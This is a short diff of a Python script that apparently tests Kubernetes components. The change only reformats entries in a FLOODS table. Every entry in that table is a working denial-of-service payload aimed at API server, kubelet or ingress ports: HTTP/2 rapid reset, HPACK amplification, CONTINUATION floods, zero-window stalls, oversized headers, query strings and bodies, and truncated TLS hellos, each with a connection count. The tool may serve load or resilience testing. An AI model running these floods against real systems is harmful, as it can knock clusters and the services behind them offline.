@@ -67,7 +67,11 @@ def amplified(stream):
 # name: (ports, connections, a function for what each of them sends)
 FLOODS = {
     "hpack": ((API, KUBELET, INGRESS), 20, lambda: http2(amplified)),
-    "tiny_fields": ((API, INGRESS), 12, lambda: http2(lambda s: frame(HEADERS, END_HEADERS, s, POST + LENGTH + b"\x90" * 900))),
+    "tiny_fields": (
+        (API, INGRESS),
+        12,
+        lambda: http2(lambda s: frame(HEADERS, END_HEADERS, s, POST + LENGTH + b"\x90" * 900)),
+    ),
     "continuation": (
         (API,),
         600,
@@ -79,7 +83,11 @@ FLOODS = {
         lambda: http2(lambda s: frame(HEADERS, END_HEADERS, s, POST) + frame(DATA, 0, s, bytes(16000)) * 3, 18),
     ),
     "zero_window": ((API, KUBELET), 30, lambda: http2(lambda s: frame(HEADERS, END_HEADERS | END_STREAM, s, POST))),
-    "rapid_reset": ((API,), 20, lambda: http2(lambda s: amplified(s) + frame(RST_STREAM, 0, s, struct.pack(">I", 8)), 900)),
+    "rapid_reset": (
+        (API,),
+        20,
+        lambda: http2(lambda s: amplified(s) + frame(RST_STREAM, 0, s, struct.pack(">I", 8)), 900),
+    ),
     "unfinished_heads": ((API,), 600, lambda: HEAD + b"X: " + b"v" * 250_000),
     "query_parameters": (
         (API, INGRESS),
@@ -87,7 +95,11 @@ FLOODS = {
         lambda: b"POST /?" + b"a&" * 30_000 + b" HTTP/1.1\r\nHost: h\r\nContent-Length: 1\r\n\r\n",
     ),
     "bodies": ((API,), 60, lambda: HEAD + b"Content-Length: 3000000\r\n\r\n" + bytes(2_900_000)),
-    "chunked_bodies": ((KUBELET,), 60, lambda: HEAD + b"Transfer-Encoding: chunked\r\n\r\n2d0000\r\n" + bytes(2_900_000)),
+    "chunked_bodies": (
+        (KUBELET,),
+        60,
+        lambda: HEAD + b"Transfer-Encoding: chunked\r\n\r\n2d0000\r\n" + bytes(2_900_000),
+    ),
     "tls_hellos": ((API,), 1500, lambda: b"\x16\x03\x01\x00\x04\x01\x02\x00\x00"),  # announces 128 KiB
 }
 SLOW = {"continuation", "http2_bodies", "unfinished_heads", "query_parameters"}  # hundreds of TLS handshakes
